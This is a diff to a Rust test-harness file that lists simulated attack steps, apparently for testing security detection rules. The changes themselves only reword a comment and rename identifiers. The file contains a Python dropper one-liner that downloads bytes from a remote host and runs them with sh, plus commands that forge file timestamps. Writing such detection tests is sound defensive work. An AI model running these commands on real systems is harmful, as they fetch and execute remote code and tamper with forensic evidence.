@@ -1,5 +1,4 @@
-//! One attack for each default correlation, and for each rule about a technique that the other
-//! suites lack.
+//! One attack for each default correlation, and for each rule that the other suites don't cover.
 
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
@@ -76,7 +75,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     step(
         "dropper",
         "Script dropped and executed by an interpreter",
-        r#"way remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
+        r#"technique remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
 open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
     ),
     step(
@@ -219,7 +218,7 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
         "in_image 'touch -r /etc/passwd /usr/bin/true'",
     ),
     step(
-        "time-by-call",
+        "time-via-syscall",
         "File timestamp forged",
         r#"in_image 'perl -e "utime 1, 1, q(/usr/bin/true)"'"#,
     ),
